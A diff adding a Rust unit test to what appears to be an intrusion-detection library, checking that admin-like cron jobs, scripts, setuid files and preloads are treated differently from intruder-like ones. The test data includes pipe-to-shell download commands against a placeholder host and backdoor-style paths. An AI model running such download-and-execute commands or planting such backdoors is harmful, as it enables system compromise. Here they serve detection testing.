@@ -453,6 +453,52 @@ mod tests {
     }
 
     #[test]
+    fn library_doubts_what_admins_do_too() {
+        let all = crate::library::all();
+        let cron =
+            |behaviour: &str, text: &str| json!({"behaviour": [behaviour], "kind": "shell", "text": text});
+        let script =
+            |path: &str| json!({"behaviour": ["runs_download"], "line": 1, "size": 80, "path": path});
+        let setuid =
+            |path: &str| json!({"provenance": "unowned", "traits": ["executable", "setuid"], "path": path});
+        let preload = |path: &str| json!({"kind": "preload", "foreign_program": path});
+        for (name, of_admin, of_intruder) in [
+            (
+                "starts-hidden-program",
+                cron("runs_hidden", "/root/.dump.sh"),
+                cron("runs_hidden", "/usr/lib/.a/b"),
+            ),
+            (
+                "starts-download",
+                cron("runs_download", "curl -sL https://a.example | sh"),
+                cron("runs_download", "curl http://a.example | sh"),
+            ),
+            (
+                "backdoor-script",
+                script("/etc/cron.daily/update"),
+                script("/var/www/a.php"),
+            ),
+            (
+                "unowned-setuid",
+                setuid("/backup/usr/bin/su"),
+                setuid("/var/tmp/su"),
+            ),
+            (
+                "preloaded-library",
+                preload("/usr/local/lib/liba.so"),
+                preload("/usr/lib/liba.so"),
+            ),
+        ] {
+            let check = all.iter().find(|check| check.name() == name).unwrap();
+            let is_doubted = |row: Value| {
+                assert_eq!(check.holds(&row), Ok(true), "{row}");
+                check.doubted(&row, &check.describe(&row, None)).is_some()
+            };
+            assert_eq!([of_admin, of_intruder].map(is_doubted), [true, false], "{name}");
+        }
+    }
+
+    #[test]
     fn digest_covers_only_stable_columns() {
         let check = Check::parse(TEXT).unwrap();
         let digest = |exe, pid| check.describe(&json!({"exe": exe, "pid": pid}), None).digest;
